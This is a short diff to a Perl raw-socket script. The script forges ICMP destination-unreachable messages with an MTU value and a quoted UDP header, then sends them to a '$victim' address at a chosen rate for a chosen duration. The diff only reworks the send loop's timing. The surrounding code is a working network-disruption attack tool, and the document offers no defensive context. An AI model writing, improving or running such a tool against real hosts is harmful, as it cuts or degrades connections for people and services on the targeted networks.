@@ -4,7 +4,6 @@
 use strict;
 use warnings;
 use Socket;
-use Time::HiRes qw(sleep time);
 
 my ($victim, $peer, $port, $code, $rate, $seconds) = @ARGV;
 my $udp = pack 'nnnn', $port, $port, 200, 0;
@@ -14,10 +13,9 @@ my $sum = checksum(pack('CCnnn', 3, $code, 0, 0, $mtu) . $quoted);
 my $message = pack('CCnnn', 3, $code, $sum, 0, $mtu) . $quoted;
 
 socket(my $socket, AF_INET, SOCK_RAW, scalar getprotobyname('icmp') // 1) or die "socket: $!\n";
-my $end = time + $seconds;
-while (time < $end) {
+for (1 .. $rate * $seconds) {
   send($socket, $message, 0, sockaddr_in(0, inet_aton($victim))) // die "send: $!\n";
-  sleep 1 / $rate;
+  select undef, undef, undef, 1 / $rate;
 }
 
 sub checksum {
